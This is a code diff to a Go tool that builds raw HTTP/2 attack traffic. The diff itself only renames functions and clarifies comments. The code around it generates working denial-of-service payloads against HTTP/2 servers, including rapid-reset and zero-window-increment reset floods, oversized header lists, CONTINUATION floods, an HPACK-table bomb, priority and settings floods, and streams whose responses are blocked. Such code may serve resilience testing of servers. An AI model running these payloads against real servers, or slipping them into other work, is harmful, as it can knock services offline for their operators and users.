@@ -10,10 +10,10 @@ import (
 	"golang.org/x/net/http2/hpack"
 )
 
-// sendSize is about what an attack sends at once.
+// sendSize is the approximate size of each write.
 const sendSize = 16 << 10
 
-// h2 repeats what a generator gives after the preface of HTTP/2.
+// h2 sends the HTTP/2 preface and then repeatedly sends the generator's output.
 func h2(begin func() (next func() []byte)) func(*attacker) (func(context.Context), error) {
 	preface := append([]byte(http2.ClientPreface), frame(nil, 4, 0, 0, "")...)
 	return repeat("h2", true, func() func() []byte {
@@ -39,18 +39,18 @@ const (
 	endHeaders = 4
 )
 
-// block is the header of a request, which needs no state: every field is in the static table, or not indexed.
-func block(method string, more ...hpack.HeaderField) string {
+// headerBlock encodes request headers without using the dynamic HPACK table.
+func headerBlock(method string, more ...hpack.HeaderField) string {
 	var b bytes.Buffer
 	enc := hpack.NewEncoder(&b)
 	enc.SetMaxDynamicTableSize(0)
 	for _, f := range append([]hpack.HeaderField{{Name: ":method", Value: method}, {Name: ":scheme", Value: "https"}, {Name: ":authority", Value: host}, {Name: ":path", Value: "/"}}, more...) {
-		_ = enc.WriteField(f) // to memory
+		_ = enc.WriteField(f) // writing to memory cannot fail
 	}
 	return b.String()
 }
 
-// requests makes requests of one stream each: what appendOne adds is repeated.
+// requests returns a generator that calls appendOne for each new stream ID.
 func requests(appendOne func(b []byte, stream uint32) []byte) func() func() []byte {
 	return func() func() []byte {
 		var stream uint32 = 1
@@ -64,31 +64,31 @@ func requests(appendOne func(b []byte, stream uint32) []byte) func() func() []by
 	}
 }
 
-var get, post = block("GET"), block("POST")
+var get, post = headerBlock("GET"), headerBlock("POST")
 
 var rapidResets = requests(func(b []byte, stream uint32) []byte {
 	return frame(frame(b, 1, endStream|endHeaders, stream, get), 3, 0, stream, "\x00\x00\x00\x08")
 })
 
-// madeYouReset has the server reset the stream: an increment of nothing is an error.
+// madeYouReset sends a window increment of zero, which makes the server reset the stream.
 var madeYouReset = requests(func(b []byte, stream uint32) []byte {
 	return frame(frame(b, 1, endStream|endHeaders, stream, get), 8, 0, stream, "\x00\x00\x00\x00")
 })
 
-// largeHeads asks with so many short fields besides.
-func largeHeads(n int) func() func() []byte {
+// largeHeaders generates requests with n additional short headers.
+func largeHeaders(n int) func() func() []byte {
 	var more []hpack.HeaderField
 	for range n {
 		more = append(more, hpack.HeaderField{Name: "a", Value: "b"})
 	}
-	large := block("GET", more...)
+	large := headerBlock("GET", more...)
 	return requests(func(b []byte, stream uint32) []byte { return frame(b, 1, endStream|endHeaders, stream, large) })
 }
 
-var manyFields, tooManyFields = largeHeads(120), largeHeads(400)
+var manyFields, tooManyFields = largeHeaders(120), largeHeaders(400)
 
-// always sends the same after a beginning.
-func always(begin, then []byte) func() func() []byte {
+// repeatAfterPrefix returns a generator that sends a prefix once and then repeats the same bytes.
+func repeatAfterPrefix(begin, then []byte) func() func() []byte {
 	return func() func() []byte {
 		first := true
 		return func() []byte {
@@ -107,31 +107,31 @@ func repeatFrame(kind, flags byte, stream uint32, payload string) func() func() 
 	for len(b) < sendSize {
 		b = frame(b, kind, flags, stream, payload)
 	}
-	return always(nil, b)
+	return repeatAfterPrefix(nil, b)
 }
 
 var (
 	continuation = func() func() func() []byte {
 		fields := strings.Repeat("\x00\x01a\x01b", 3000)
-		return always(frame(nil, 1, endStream, 1, get), frame(nil, 9, 0, 1, fields))
+		return repeatAfterPrefix(frame(nil, 1, endStream, 1, get), frame(nil, 9, 0, 1, fields))
 	}()
 	emptyContinuation = func() func() func() []byte {
 		var b []byte
 		for len(b) < sendSize {
 			b = frame(b, 9, 0, 1, "")
 		}
-		return always(frame(nil, 1, endStream, 1, get), b)
+		return repeatAfterPrefix(frame(nil, 1, endStream, 1, get), b)
 	}()
 	priorities = func() func() func() []byte {
 		var b []byte
 		for stream := uint32(3); len(b) < sendSize; stream += 2 {
 			b = frame(b, 2, 0, stream, "\x00\x00\x00\x01\x10")
 		}
-		return always(nil, b)
+		return repeatAfterPrefix(nil, b)
 	}()
 )
 
-// hpackBomb puts a large field into the table, and names it as often as a frame has room for.
+// hpackBomb adds a large header to the HPACK table and fills frames with references to it.
 func hpackBomb() func() []byte {
 	var stream uint32 = 1
 	value := strings.Repeat("v", 3900)
@@ -146,7 +146,7 @@ func hpackBomb() func() []byte {
 	}
 }
 
-// windowSettings opens streams and moves the windows of all of them.
+// windowSettings opens streams and repeatedly changes their flow-control windows.
 func windowSettings() func() []byte {
 	var begin, b []byte
 	for i := range uint32(100) {
@@ -156,25 +156,25 @@ func windowSettings() func() []byte {
 		b = frame(b, 4, 0, 0, "\x00\x04\x00\x00\x00\x01")
 		b = frame(b, 4, 0, 0, "\x00\x04\x00\x00\xff\xff")
 	}
-	return always(begin, b)()
+	return repeatAfterPrefix(begin, b)()
 }
 
-// dataFrames sends a body in frames of nothing, or nearly so.
+// dataFrames sends a body in empty or tiny frames.
 func dataFrames(payload string) func() func() []byte {
 	var b []byte
 	for len(b) < sendSize {
 		b = frame(b, 0, 0, 1, payload)
 	}
-	return always(frame(nil, 1, endHeaders, 1, post), b)
+	return repeatAfterPrefix(frame(nil, 1, endHeaders, 1, post), b)
 }
 
-// unreadStreams asks with a window of nothing, so that no answer can be sent, and then keeps the connection busy
-// with what would be answers of its own.
+// unreadStreams sends requests with a zero flow-control window, which blocks the responses, and then keeps the
+// connection busy.
 func unreadStreams() func() []byte {
 	begin := frame(nil, 4, 0, 0, "\x00\x04\x00\x00\x00\x00")
 	b := begin
 	for i := range uint32(1000) {
 		b = frame(b, 1, endStream|endHeaders, 1+2*i, get)
 	}
-	return always(b, frame(nil, 6, 0, 0, "12345678"))()
+	return repeatAfterPrefix(b, frame(nil, 6, 0, 0, "12345678"))()
 }
